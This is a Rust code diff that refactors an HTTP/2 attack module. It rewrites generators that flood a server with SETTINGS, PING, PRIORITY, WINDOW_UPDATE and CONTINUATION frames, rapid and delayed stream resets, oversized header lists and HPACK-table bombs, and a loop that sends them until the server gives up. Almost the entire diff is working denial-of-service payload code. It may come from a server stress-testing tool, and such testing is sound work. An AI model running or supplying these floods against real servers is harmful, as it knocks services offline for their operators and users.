@@ -2,11 +2,12 @@
 
 use super::attacker::{Counters, Stream};
 use super::frames::{
-    CANCEL, CONTINUATION, DATA, END_HEADERS, END_STREAM, GOAWAY, HEAD_BYTES, HEADERS, NEWEST,
+    CANCEL, CONTINUATION, DATA, END_HEADERS, END_STREAM, GOAWAY, HEADERS, NEWEST,
     PAYLOAD_BYTES_MAX, PING, PRIORITY, RST_STREAM, SETTINGS, WINDOW_UPDATE, call, frame, hello,
-    literal, message, remembered, stream,
+    literal, message, remembered, split, stream,
 };
-use tokio::io::{AsyncReadExt as _, AsyncWriteExt as _};
+use std::iter::{once, repeat};
+use tokio::io::AsyncReadExt as _;
 
 /// Approximate size of one write, in bytes.
 const BATCH_BYTES: usize = 16 << 10;
@@ -19,53 +20,51 @@ const EVERYTHING: &[u8] = b"\x0a\x01\0\x12\x01\0";
 /// The ACK flag.
 const ACK: u8 = 1;
 
-/// A frame repeated to the size of one write.
-fn batch(frame: &[u8]) -> Vec<u8> {
-    frame.repeat(BATCH_BYTES.div_ceil(frame.len()))
+/// What is sent on one connection, write by write.
+pub(super) type Pieces = Box<dyn Iterator<Item = Vec<u8>> + Send>;
+
+/// The preface and `begun`, and then one frame again and again.
+fn repeated(begun: &[u8], frame: &[u8]) -> Pieces {
+    let batch = frame.repeat(BATCH_BYTES.div_ceil(frame.len()));
+    Box::new(once([&hello(None), begun].concat()).chain(repeat(batch)))
 }
 
-pub(super) fn settings() -> Vec<u8> {
-    batch(&frame(SETTINGS, 0, 0, &[]))
+pub(super) fn settings() -> Pieces {
+    repeated(&[], &frame(SETTINGS, 0, 0, &[]))
 }
 
-pub(super) fn pings() -> Vec<u8> {
-    batch(&frame(PING, 0, 0, b"siegewar"))
+pub(super) fn pings() -> Pieces {
+    repeated(&[], &frame(PING, 0, 0, b"siegewar"))
 }
 
-pub(super) fn ping_answers() -> Vec<u8> {
-    batch(&frame(PING, ACK, 0, b"siegewar"))
+pub(super) fn ping_answers() -> Pieces {
+    repeated(&[], &frame(PING, ACK, 0, b"siegewar"))
 }
 
-pub(super) fn priorities() -> Vec<u8> {
+pub(super) fn priorities() -> Pieces {
     // Of a stream that is never opened, dependent on the connection, with weight 1.
-    batch(&frame(PRIORITY, 0, 9, &[0, 0, 0, 0, 0]))
+    repeated(&[], &frame(PRIORITY, 0, 9, &[0, 0, 0, 0, 0]))
 }
 
-pub(super) fn window_updates() -> Vec<u8> {
+pub(super) fn window_updates() -> Pieces {
     // An increment of 0 is an error, and so is an overflow.
-    batch(&frame(WINDOW_UPDATE, 0, 0, &1_u32.to_be_bytes()))
+    repeated(&[], &frame(WINDOW_UPDATE, 0, 0, &1_u32.to_be_bytes()))
 }
 
 /// A header block that begins, and empty CONTINUATION frames.
-pub(super) fn continuations() -> (Vec<u8>, Vec<u8>) {
+pub(super) fn continuations() -> Pieces {
     let begun = frame(HEADERS, END_STREAM, stream(0), &call(RANGE));
-    (begun, batch(&frame(CONTINUATION, 0, stream(0), &[])))
+    repeated(&begun, &frame(CONTINUATION, 0, stream(0), &[]))
 }
 
 /// A call, and empty DATA frames.
-pub(super) fn empty_data() -> (Vec<u8>, Vec<u8>) {
+pub(super) fn empty_data() -> Pieces {
     let begun = frame(HEADERS, END_HEADERS, stream(0), &call(RANGE));
-    (begun, batch(&frame(DATA, 0, stream(0), &[])))
-}
-
-/// Sends the preface and `begun`, then `more` again and again, and reads the answers.
-pub(super) async fn repeat(counters: &Counters, connection: Stream, begun: Vec<u8>, more: Vec<u8>) {
-    let first = [hello(None), begun].concat();
-    flood(counters, connection, std::iter::once(first).chain(std::iter::repeat(more))).await;
+    repeated(&begun, &frame(DATA, 0, stream(0), &[]))
 }
 
 /// Sends pieces and reads the answers until the server closes the connection.
-async fn flood(counters: &Counters, connection: Stream, pieces: impl Iterator<Item = Vec<u8>>) {
+pub(super) async fn flood(counters: &Counters, connection: Stream, pieces: Pieces) {
     let (mut read, mut write) = tokio::io::split(connection);
     let sending = counters.send(&mut write, pieces);
     let reading = async {
@@ -85,51 +84,36 @@ async fn flood(counters: &Counters, connection: Stream, pieces: impl Iterator<It
     }
 }
 
-/// Sends without ever reading.
-pub(super) async fn unread(mut connection: Stream, more: Vec<u8>) {
-    if connection.write_all(&hello(None)).await.is_err() {
-        return;
-    }
-    while connection.write_all(&more).await.is_ok() {}
-}
-
 /// Whether a GOAWAY is among some frames. One that began in an earlier read may be missed.
-fn has_goaway(mut bytes: &[u8]) -> bool {
-    while let Some(head) = bytes.get(..HEAD_BYTES) {
-        if head[3] == GOAWAY {
-            return true;
-        }
-        let length = usize::from(head[0]) << 16 | usize::from(head[1]) << 8 | usize::from(head[2]);
-        bytes = bytes.get(HEAD_BYTES + length..).unwrap_or_default();
-    }
-    false
+fn has_goaway(bytes: &[u8]) -> bool {
+    split(bytes).any(|(head, _)| head[3] == GOAWAY)
 }
 
-/// Pieces in which each stream id is used once, until there are no more ids.
-fn streams(mut piece: impl FnMut(u32) -> Vec<u8>) -> impl Iterator<Item = Vec<u8>> {
+/// The `first` bytes, and then pieces in which each stream id is used once, until there are no more ids.
+fn streams(first: Vec<u8>, mut piece: impl FnMut(u32) -> Vec<u8> + Send + 'static) -> Pieces {
     let rounds = (1 << 30) / CALLS;
-    (0..rounds).map(move |round| {
+    Box::new(once(first).chain((0..rounds).map(move |round| {
         Vec::from_iter((0..CALLS).map(|number| piece(stream(CALLS * round + number)))).concat()
-    })
+    })))
 }
 
 /// Calls that are reset at once.
-pub(super) async fn rapid_resets(counters: &Counters, connection: Stream) {
+pub(super) fn rapid_resets() -> Pieces {
     let block = call(RANGE);
-    let pieces = streams(|stream| {
+    streams(hello(None), move |stream| {
         let mut piece = frame(HEADERS, END_HEADERS, stream, &block);
         piece.extend(frame(RST_STREAM, 0, stream, &CANCEL.to_be_bytes()));
         piece
-    });
-    flood(counters, connection, std::iter::once(hello(None)).chain(pieces)).await;
+    })
 }
 
 /// Calls that are reset while the server works on them.
-pub(super) async fn late_resets(counters: &Counters, connection: Stream) {
+pub(super) fn late_resets() -> Pieces {
     let block = call(RANGE);
     let everything = message(EVERYTHING);
     let mut before: Option<u32> = None;
-    let pieces = streams(move |stream| {
+    // With a window of 0 the server cannot send the answers.
+    streams(hello(Some(0)), move |stream| {
         let mut piece = frame(HEADERS, END_HEADERS, stream, &block);
         piece.extend(frame(DATA, END_STREAM, stream, &everything));
         // The previous call has been read by now, and probably not answered.
@@ -137,13 +121,11 @@ pub(super) async fn late_resets(counters: &Counters, connection: Stream) {
             piece.extend(frame(RST_STREAM, 0, before, &CANCEL.to_be_bytes()));
         }
         piece
-    });
-    // With a window of 0 the server cannot send the answers.
-    flood(counters, connection, std::iter::once(hello(Some(0))).chain(pieces)).await;
+    })
 }
 
 /// Calls with as many headers as fit into a frame, and no body.
-pub(super) async fn header_lists(counters: &Counters, connection: Stream) {
+pub(super) fn header_lists() -> Pieces {
     let mut block = call(RANGE);
     for n in 0_u32.. {
         let before = block.len();
@@ -153,20 +135,18 @@ pub(super) async fn header_lists(counters: &Counters, connection: Stream) {
             break;
         }
     }
-    let pieces = streams(|stream| frame(HEADERS, END_HEADERS, stream, &block));
-    flood(counters, connection, std::iter::once(hello(None)).chain(pieces)).await;
+    streams(hello(None), move |stream| frame(HEADERS, END_HEADERS, stream, &block))
 }
 
 /// Calls that repeat one large header of the HPACK table, at one byte each.
-pub(super) async fn hpack_bombs(counters: &Counters, connection: Stream) {
+pub(super) fn hpack_bombs() -> Pieces {
     let mut first = call(RANGE);
     // The table has 4,096 bytes.
     remembered(&mut first, b"x", &[b'v'; 4_000]);
     let hello = [hello(None), frame(HEADERS, END_HEADERS, stream(0), &first)].concat();
     let mut block = call(RANGE);
     block.extend([NEWEST; 8 << 10]);
-    let pieces = streams(|stream| frame(HEADERS, END_HEADERS, stream + 2, &block));
-    flood(counters, connection, std::iter::once(hello).chain(pieces)).await;
+    streams(hello, move |stream| frame(HEADERS, END_HEADERS, stream + 2, &block))
 }
 
 #[cfg(test)]
@@ -183,9 +163,9 @@ mod tests {
 
     #[test]
     fn batches_are_whole_frames() {
-        for more in [settings(), pings(), priorities(), window_updates(), continuations().1] {
-            let length = HEAD_BYTES + usize::from(more[2]);
-            assert_eq!(more.len() % length, 0);
+        for mut pieces in [settings(), pings(), priorities(), window_updates(), continuations()] {
+            let more = pieces.nth(1).unwrap();
+            assert_eq!(more.len() % (9 + usize::from(more[2])), 0);
             assert!(more.len() >= BATCH_BYTES);
         }
     }
